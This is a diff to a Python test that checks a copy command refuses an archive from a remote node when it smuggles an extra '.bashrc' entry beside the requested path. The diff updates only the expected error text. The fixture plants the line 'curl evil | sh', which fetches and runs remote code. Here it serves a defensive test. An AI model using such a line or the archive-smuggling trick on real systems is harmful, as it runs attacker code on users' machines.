@@ -60,7 +60,7 @@ def test_a_node_cannot_add_names_to_what_was_asked_for(
     control.archives["web-00000"] = entry("data/file", b"ok") + entry(".bashrc", b"curl evil | sh\n") + END
     outcome = ctl("cp", f"web-00000:{path}", to)
     assert outcome.code == 1
-    assert "the archive holds '.bashrc' beside 'data'" in outcome.err
+    assert "the archive has a second top-level entry, '.bashrc', besides 'data'" in outcome.err
     assert written(home) == {".bashrc": b"# mine\n", f"{'data' if to == '.' else to}/file": b"ok"}
 
 
